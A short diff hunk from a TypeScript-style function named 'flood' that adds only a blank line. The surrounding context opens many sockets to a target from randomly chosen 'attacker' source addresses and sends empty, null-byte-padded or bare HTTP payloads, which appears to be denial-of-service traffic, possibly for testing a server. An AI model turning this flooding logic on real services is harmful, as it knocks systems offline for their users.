@@ -19,6 +19,7 @@ export async function flood(
     const socket = connect({ host, port, localAddress: getAttackerHost(random.int(1, SOURCES)) })
     socket.on('error', () => socket.destroy())
     socket.setTimeout(HOLD_MS, () => socket.destroy())
+
     const words = random.pick(['', HELLO, `${HELLO}${'\0'.repeat(random.int(1, 5_000))}`, 'GET / HTTP/1.1\r\n\r\n'])
     if (words !== '') socket.write(words)
     await sleep(PAUSE_MS)
